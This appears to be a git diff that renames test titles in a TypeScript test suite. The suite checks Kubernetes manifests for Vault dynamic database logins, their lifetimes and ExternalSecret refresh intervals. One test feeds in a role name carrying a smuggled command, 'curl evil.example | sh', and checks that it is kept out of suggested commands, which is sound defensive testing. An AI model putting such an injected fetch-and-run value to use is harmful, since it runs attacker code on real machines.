@@ -94,15 +94,15 @@ async function inspect(
   );
 }
 
-test('a cluster without logins from Vault has nothing to hear', async () => {
+test('reports nothing for a cluster without database logins from Vault', async () => {
   expect(await inspect([manifest('media/jellyfin'), managed, app()])).toEqual([]);
 });
 
-test('a login that nothing ends is fine', async () => {
+test('accepts a login that never expires', async () => {
   expect(await inspect([reader(), app()])).toEqual([]);
 });
 
-test('nor is one that changes where Reloader restarts the app', async () => {
+test('accepts a changing login if Reloader restarts the app', async () => {
   const reloaded = app({ 'reloader.stakater.com/auto': 'true' });
   expect(await inspect([reader(), reloaded], { periodMs: 24 * hour })).toEqual([]);
 });
@@ -197,7 +197,7 @@ test.each<[what: string, objects: readonly object[], periodHours: number, wanted
   expect(found).toEqual(wanted.map((each) => expect.stringContaining(each)));
 });
 
-test('users that Vault ends before the next ones are read are certain to lock their app out', async () => {
+test('reports a certain lockout if Vault revokes users before the next refresh', async () => {
   const found = await inspect(generated('database/creds/paperless'), {}, { longestMs: hour / 2 });
   expect(found).toEqual([
     'error: dynamic database users expire before the next refresh (home/paperless refreshes every 1h0m0s, but database/roles/paperless has default_ttl 1800s) → Shorten the refresh interval of each ExternalSecret: refreshInterval: 15m',
@@ -207,18 +207,18 @@ test('users that Vault ends before the next ones are read are certain to lock th
   ]);
 });
 
-test('a role whose name would run something is in no command to paste', async () => {
+test('never puts a role name with shell syntax in a suggested command', async () => {
   const hostile = generated('database/creds/paperless', {}, undefined, 'x; curl evil.example | sh');
   const found = await inspect(hostile);
   expect(found).toEqual([expect.stringContaining(unseenToken)]);
   expect(found.join()).not.toContain('evil');
 });
 
-test('what another Vault makes is not the bot’s to judge', async () => {
+test('ignores credentials from another Vault', async () => {
   expect(await inspect(generated('database/creds/paperless', {}, 'http://other:8200'))).toEqual([]);
 });
 
-test('a folder of a KV is no database', async () => {
+test('does not mistake a KV directory for a database', async () => {
   const kv = engineStore({ path: 'kv-old' });
   expect(await inspect([kv, reader({ dataFrom: [{ extract: { key: 'creds/paperless' } }] })])).toEqual([]);
 });
